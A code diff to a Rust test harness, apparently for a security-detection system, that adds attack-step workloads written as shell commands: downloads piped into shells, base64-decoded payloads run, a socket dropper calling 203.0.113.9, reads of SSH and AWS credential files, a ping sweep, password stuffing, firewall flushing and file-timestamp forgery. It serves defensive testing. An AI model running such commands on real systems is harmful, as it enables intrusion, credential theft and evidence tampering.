@@ -4,6 +4,7 @@
 use crate::harness::workloads::attack_steps::{AttackStep, step};
 
 const DOWNLOAD: &str = "Downloaded file run";
+const PIPED: &str = "Download piped into a shell";
 
 /// A step that defines two shell functions. `isolated SCRIPT` runs a script in a network namespace
 /// in which all of 10.9.0.0/16 is local. `fetch FROM TO` downloads a file.
@@ -50,6 +51,49 @@ pub(super) const STEPS: &[AttackStep] = &[
         "redirected-script",
         "Redirected download run as a script",
         "echo : > s; curl -s file://$T/s > r2; sh r2",
+    ),
+    step("pipe", PIPED, "curl -s file://$T/s | sh"),
+    step(
+        "pipe-to-interpreter",
+        PIPED,
+        "curl -s file:///dev/null | python3 -",
+    ),
+    step(
+        "substitution",
+        "Download run through a substitution",
+        "bash -c 'sh <(curl -s file://$T/s); true'",
+    ),
+    step(
+        "decoded-pipe",
+        "Decoded text piped into a shell",
+        "base64 s | base64 -d | sh",
+    ),
+    step(
+        "decoded-file",
+        "Decoded file run",
+        "base64 /usr/bin/true | base64 -d > decoded; chmod 755 decoded; ./decoded",
+    ),
+    step(
+        "dropper",
+        "Script run after a download by an interpreter",
+        r#"way remote "python3 -c \"import os, socket; c = socket.create_connection(('203.0.113.9', 4711))
+open('dropped', 'wb').write(c.recv(99)); os.system('sh dropped')\"""#,
+    ),
+    step(
+        "stealer",
+        "Several kinds of credentials read",
+        "mkdir -p eve/.ssh eve/.aws; touch eve/.ssh/id_rsa eve/.aws/credentials\n\
+         python3 -c \"open('eve/.ssh/id_rsa'); open('eve/.aws/credentials')\"",
+    ),
+    step(
+        "sweep",
+        "Ping sweep",
+        "for h in {1..30}; do named true ping 10.9.0.$h; done",
+    ),
+    step(
+        "stuffing",
+        "Logins tried with many passwords",
+        "for word in a b c d e; do named true sshpass -p $word ssh example.invalid; done",
     ),
     step(
         "shell-after-connection",
@@ -166,8 +210,13 @@ socket.create_connection(('10.9.0.1', 80))\"""#,
     step("firewall", "Firewall disabled", "named true iptables -F"),
     step(
         "time",
-        "Time of a system file changed",
+        "Time of a file forged",
         "in_image 'touch -r /etc/passwd /usr/bin/true'",
+    ),
+    step(
+        "time-by-call",
+        "Time of a file forged",
+        r#"in_image 'perl -e "utime 1, 1, q(/usr/bin/true)"'"#,
     ),
     step(
         "ssh",
